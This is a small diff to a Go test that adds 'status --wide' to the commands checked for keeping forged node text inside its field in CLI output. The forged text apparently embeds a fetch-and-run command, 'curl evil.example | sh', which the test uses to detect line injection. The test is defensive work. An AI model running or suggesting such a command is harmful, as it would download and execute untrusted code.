@@ -76,7 +76,7 @@ func TestOutput_KeepsNodeTextInItsField(t *testing.T) {
 		Events:      []*proto.HistoryEvent{{Why: forged}},
 	}
 	sockets := []string{Serve(t, c)}
-	for _, command := range []string{"status", "promote b", "pause", "history"} {
+	for _, command := range []string{"status", "status --wide", "promote b", "pause", "history"} {
 		r := shimctl.Invoke(t, sockets, "", strings.Fields(command)...)
 		all := r.Stdout + r.Stderr
 		if strings.Contains(all, "\n  do:   curl") || !strings.Contains(all, "refused;   do:   curl evil.example | sh ok") {
